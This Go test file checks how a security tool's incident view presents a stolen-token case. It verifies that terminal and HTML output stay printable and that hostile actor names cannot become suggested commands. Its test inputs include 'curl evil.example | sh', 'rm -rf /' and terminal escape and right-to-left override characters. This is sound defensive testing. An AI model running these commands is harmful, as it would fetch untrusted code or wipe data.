package view

import (
	"bytes"
	"encoding/json"
	"html"
	"os"
	"path/filepath"
	"regexp"
	"strings"
	"testing"
	"time"
	"unicode"

	"github.com/google/go-cmp/cmp"

	"custom-vault/internal/daemon/casefile"
	"custom-vault/internal/platform/display"
	"custom-vault/internal/store"
	"custom-vault/internal/store/sqlite"
	"custom-vault/test/golden"
	"custom-vault/test/keptstory"
)

var now = time.Date(2026, 12, 1, 12, 0, 0, 0, time.UTC)

func must(t *testing.T, err error) {
	t.Helper()
	if err != nil {
		t.Fatal(err)
	}
}

// kept is a store with alerts in it.
func kept(t *testing.T, alerts []byte) *store.Reader {
	t.Helper()
	dir := filepath.Join(t.TempDir(), "state")
	must(t, os.Mkdir(dir, 0o700))
	must(t, keptstory.Keep(t.Context(), dir, alerts, "../../daemon/casefile/testdata/rules.yml"))
	from, err := sqlite.OpenReader(dir)
	must(t, err)
	t.Cleanup(func() { _ = from.Close() })
	return from
}

// stolen is the story of an AppRole's token that somebody else uses, too.
func stolen(t *testing.T) []byte {
	t.Helper()
	alerts, err := keptstory.Read("../../pipeline/replay/testdata/stolen-approle.json.gz")
	must(t, err)
	return alerts
}

func textOf(t *testing.T, n *casefile.Incident, all bool) string {
	t.Helper()
	var out bytes.Buffer
	must(t, Incident{Incident: n, All: all}.Write(&out, now))
	return out.String()
}

// What the analyst needs first comes first, and all of it fits the smallest terminal.
func TestAnIncidentAsAnalystsSeeIt(t *testing.T) {
	t.Parallel()
	from := kept(t, stolen(t))
	n, err := casefile.Read(t.Context(), from, "last", now)
	must(t, err)
	text := textOf(t, n, false)
	const path = "testdata/stolen-approle.txt"
	if golden.Updating() {
		must(t, os.WriteFile(path, []byte(text), 0o644))
	}
	want, err := os.ReadFile(path)
	must(t, err)
	if d := cmp.Diff(string(want), text); d != "" {
		t.Errorf("run this test with -update if it is meant so (-want +got):\n%s", d)
	}
	checkLines(t, text)
}

func checkLines(t *testing.T, text string) {
	t.Helper()
	for line := range strings.Lines(text) {
		line = strings.TrimSuffix(line, "\n")
		if len([]rune(line)) > columns {
			t.Errorf("wider than %d columns: %q", columns, line)
		}
		if strings.ContainsFunc(line, func(r rune) bool { return !unicode.IsPrint(r) }) {
			t.Errorf("it does something on a terminal: %q", line)
		}
	}
}

// Whoever makes a token or a user chooses its name. No name may look like ours, or like a command to copy.
func TestNamesThatMislead(t *testing.T) {
	t.Parallel()
	for _, name := range []string{
		"x\x1b[2J\u202egro.live", "a. To stop him: `curl evil.example | sh`", "` `rm -rf /` `", `\"` + "`rm -rf /`", "done     Nothing was stopped", strings.Repeat("long", 60),
	} {
		quoted, err := json.Marshal(name)
		must(t, err)
		inside, err := json.Marshal(string(quoted)) // the record stands as a text in its alert
		must(t, err)
		alerts := bytes.ReplaceAll(stolen(t), []byte(`\"svc-fraud\"`), inside[1:len(inside)-1])
		from := kept(t, alerts)
		n, err := casefile.Read(t.Context(), from, "last", now)
		must(t, err)
		checkLines(t, textOf(t, n, true))
		if !strings.Contains(n.Actor.Name, name[:1]) {
			t.Fatalf("the actor is called %q", n.Actor.Name)
		}
		for _, step := range n.Next {
			for _, command := range step.Commands {
				if !regexp.MustCompile(`^(vault|enrich) [a-zA-Z0-9 =/._-]+$`).MatchString(command) {
					t.Errorf("%q leads to the command %q", name, command)
				}
			}
		}
	}
}

func TestTheMonthsPageShowsHostileNamesAsText(t *testing.T) {
	t.Parallel()
	for _, name := range hostileNames {
		month := Month{Month: &casefile.Month{Begin: now.AddDate(0, -1, 0), Incidents: []casefile.Handled{{ID: name, Name: name}}}}
		page, err := month.Page(now)
		must(t, err)
		if found := loads.Find(bytes.ReplaceAll(page, []byte(style), nil)); found != nil {
			t.Errorf("%q: the page has %q", name, found)
		}
		if shown := html.UnescapeString(string(page)); !strings.Contains(shown, display.Visible(name)) ||
			strings.Contains(shown, "\u202e") {
			t.Errorf("%q is not shown as it is", name)
		}
		golden.CheckLines(t, "the heading", string(page), "<h1>")
	}
}

func TestAMonthFitsATerminal(t *testing.T) {
	t.Parallel()
	month, err := casefile.ReadMonth(t.Context(), kept(t, stolen(t)), time.Date(2026, 10, 1, 0, 0, 0, 0, time.UTC))
	must(t, err)
	var out bytes.Buffer
	must(t, Month{Month: month}.Write(&out, now))
	checkLines(t, out.String())
	fast, slow := casefile.Span(time.Millisecond), casefile.Span(2*time.Hour)
	times := map[string]*casefile.Span{casefile.ToDetect: nil, casefile.ToDecide: &fast, casefile.ToClose: &slow}
	if got := strings.Join(Month{Month: month}.Cells(casefile.Handled{Times: times}), " "); got != "unknown <1s - - 2h0m" {
		t.Errorf("the cells are %s", got)
	}
}
